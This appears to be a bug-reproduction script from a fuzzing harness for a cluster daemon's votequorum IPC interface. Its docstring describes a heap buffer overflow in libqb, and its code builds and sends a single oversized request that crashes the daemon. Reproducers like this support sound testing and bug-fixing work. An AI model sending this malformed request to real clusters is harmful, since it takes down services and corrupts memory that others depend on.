"""A client sends a datagram that exceeds the negotiated size, causing a heap buffer overflow in the daemon.

Effect: the client controls the length and content of the overflow. libqb trusts the `size` field in the
request header, and reads that many bytes even if its buffer is smaller.
Requires: an authorized user, `system { qb_ipc_type: socket }`, and one request.
Log: "malloc(): unsorted double linked list corrupted", among others. strace shows SIGABRT or SIGSEGV.
"""

from __future__ import annotations

import construct as c

from fuzz.reproduce import reproduce
from votequorum_ipc.strategies.steps import Connect, Send
from votequorum_ipc.wire import votequorum
from votequorum_ipc.wire.header import REQUEST_HEADER

TRANSPORTS = ("socket",)
OUTCOME = "dies or hangs"
SIGNS = "a request that is too long"

_SIZE = 100_000
_HEADER = c.Struct(*REQUEST_HEADER)
_LONG = _HEADER.build({"id": votequorum.QDEVICE_SET_EXTRA_INFO.id, "size": _SIZE}).ljust(_SIZE, b"\0")

STEPS = (
    Connect(0, "votequorum"),
    Send(0, _LONG),
)

if __name__ == "__main__":
    reproduce(STEPS, __doc__)
